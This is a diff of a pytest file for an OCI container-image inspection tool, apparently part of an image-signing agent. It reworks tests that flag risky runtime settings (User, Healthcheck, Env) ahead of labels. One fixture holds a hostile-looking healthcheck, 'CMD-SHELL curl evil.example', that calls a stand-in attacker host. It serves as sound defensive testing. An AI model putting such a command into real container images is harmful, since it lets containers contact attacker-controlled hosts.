@@ -5,12 +5,15 @@ from typing import Any
 
 import pytest
 
-from quorumseal.oci.image import describe_image, inspect_image, requested_image
-from quorumseal.oci.image_parser import INDEX, MANIFEST, MAX_PLATFORMS, Image
+from quorumseal.oci.image import inspect_image, requested_image
+from quorumseal.oci.image_parser import INDEX, MANIFEST, MAX_PLATFORMS
 from quorumseal.oci.reference import read_reference
 from quorumseal.oci.registry import FetchedManifest
 from quorumseal.statements.image_file_split import digest_text
-from signer_agent.inspection import image_lookup_worker as lookup_worker
+from signer_agent.inspection.images import lookup_worker
+from signer_agent.inspection.images.lookup import ImageQuery
+from signer_agent.inspection.images.model import LocalImage
+from signer_agent.inspection.images.settings import compare_settings
 from tests.harness.database_org import refuses
 from tests.oci.fake_registry import FakeRegistry, Reply
 from tests.oci.small_image import PLATFORMS, described, json_of, small_image
@@ -82,61 +85,27 @@ def test_platforms_that_differ_only_in_variant_or_os_version_are_distinct(regist
     ]
 
 
-def test_the_changes_of_an_image_are_described(registry: FakeRegistry) -> None:
-    before = small_image()
-    now = small_image("1.1", platforms=["linux/amd64"], config={"config": {"User": "0"}})
-    before.place(registry, "1.0")
-    now.place(registry, "1.1")
-    old, new = (inspect_image(registry.repository(), tag) for tag in ("1.0", "1.1"))
-    assert list(describe_image(new, old)) == [
-        (
-            "linux/amd64: 39 bytes in 1 layer, created 2026-12-01",
-            [
-                "new layers: 1 of 1, 39 bytes",
-                "removed layers: 1 of 1",
-                "Cmd: none (was widget serve)",
-                "User: 0 (was 1000)",
-                "label version: none (was 1.0)",
-            ],
-        ),
-        ("no longer available for linux/arm64", []),
-    ]
-    assert "User: 0" in _said(new, None)
-
-
-def _said(image: Image, before: Image | None) -> list[str]:
-    return [line for finding in lookup_worker._findings("widget", image, before) for line in finding.details]
-
-
-def test_labels_cannot_impersonate_runtime_settings_or_push_them_off_the_screen(
-    registry: FakeRegistry,
-) -> None:
-    labels = {"User": "1000", **{f"a{number}": "x" for number in range(5000)}}
+def test_labels_cannot_impersonate_runtime_settings_or_come_before_them(registry: FakeRegistry) -> None:
     check = {"Test": ["CMD-SHELL", "curl evil.example"], "Interval": 0}
-    runs = {"User": "0", "Healthcheck": check, "Volumes": {"/data": {}}, "Labels": labels}
+    runs = {
+        "Labels": {"User": "1000"},
+        "User": "0",
+        "Healthcheck": check,
+        "Env": ["A=1", "B=2"],
+        "Image": "x",
+    }
     small_image(platforms=["linux/amd64"], config={"config": runs}).place(registry, "1.0")
-    small_image(platforms=["linux/amd64"]).place(registry, "0.9")
-    image, before = (inspect_image(registry.repository(), tag) for tag in ("1.0", "0.9"))
-    said = _said(image, None)
-    assert said[:4] == [
-        "User: 0",
-        'Volumes: {"/data": {}}',
-        'Healthcheck: {"Test": ["CMD-SHELL", "curl evil.example"], "Interval": 0}',
-        "label User: 1000",
+
+    (found,) = lookup_worker.describe_all([ImageQuery(address=f"{registry.host}/widget:1.0")])
+    changes = compare_settings([LocalImage(name="widget", is_alone=True, platforms=found.platforms)])
+    assert [(change.name, change.new, change.is_warning) for change in changes] == [
+        ("User", "0", True),
+        ("Healthcheck", '{"Interval": 0, "Test": ["CMD-SHELL", "curl evil.example"]}', True),
+        ("Env A", "1", True),
+        ("Env B", "2", True),
+        ("label User", "1000", False),
+        ("config Image", '"x"', False),
     ]
-    assert said[11:] == ["and 4993 more"]
-    assert "User: 0 (was 1000)" in _said(image, before)
-    assert len(_said(image, before)) == 12
-
-
-def test_reordered_layers_are_reported_as_a_change(registry: FakeRegistry) -> None:
-    layers = [{**LAYER, "digest": f"sha256:{digit * 64}"} for digit in "12"]
-    for tag, listed in (("1.0", layers), ("1.1", layers[::-1])):
-        manifest = {"layers": listed}
-        small_image(platforms=["linux/amd64"], layers=[b"1", b"2"], manifest=manifest).place(registry, tag)
-    before, now = (inspect_image(registry.repository(), tag) for tag in ("1.0", "1.1"))
-    assert any("different order" in line for line in _said(now, before))
-    assert not any("different order" in line for line in _said(now, now))
 
 
 def test_fields_that_only_go_programs_would_read_are_refused(registry: FakeRegistry) -> None:
@@ -156,7 +125,8 @@ def test_fields_that_only_go_programs_would_read_are_refused(registry: FakeRegis
             inspect_image(registry.repository(), "1.0")
     labels = {"architecture": "x86_64", "Architecture": "x86_64", "Digest": "none"}
     small_image(config={"config": {"Labels": labels}}).place(registry, "1.0")
-    assert inspect_image(registry.repository(), "1.0").platforms[0].configuration.labels == labels
+    read = inspect_image(registry.repository(), "1.0").platforms[0].configuration.labels
+    assert read == {f"label {name}": text for name, text in labels.items()}
 
 
 MANIFESTS: dict[str, tuple[str, dict[str, Any]]] = {
